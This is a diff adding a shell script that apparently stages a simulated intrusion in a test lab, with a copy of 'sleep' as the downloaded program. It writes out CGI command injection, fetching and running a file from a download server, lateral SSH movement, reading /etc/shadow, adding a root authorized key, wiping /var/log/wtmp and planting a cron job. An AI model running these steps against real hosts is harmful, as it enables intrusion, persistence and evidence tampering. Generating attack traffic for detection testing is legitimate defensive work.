@@ -1,0 +1,26 @@
+# An intrusion. Somebody injects commands into the CGI program of web-1, runs a downloaded program,
+# moves on to db-1 with the key of the web server, and leaves a cron job behind. The downloaded
+# program is a copy of `sleep`.
+
+inject() { # inject COMMAND
+  outside curl --silent --show-error --fail --interface "${clients[C]}" --data-binary "nobody; $1" \
+    "http://${host_addresses['web-1']}/cgi-bin/lookup"
+}
+hop() { inject "ssh -n deploy@db-1 '$1'"; } # hop COMMAND
+
+fetch_and_run() { # fetch_and_run PATH
+  echo "curl -s -o $1 http://$download_server/update; chmod +x $1; $1 0"
+}
+
+inject 'id; uname -a'
+inject "$(fetch_and_run /tmp/update)"
+
+hop 'sudo grep -c : /etc/shadow'
+hop 'echo ssh-ed25519 not-a-key | sudo tee -a /root/.ssh/authorized_keys'
+hop "$(fetch_and_run /dev/shm/update); rm /dev/shm/update"
+hop 'sudo tee /var/log/wtmp </dev/null'
+
+job=$(fetch_and_run /var/tmp/update)
+inject "echo '@yearly $job' | crontab -"
+cron web-1 www-data "$job"
+cron web-1 www-data "$job"
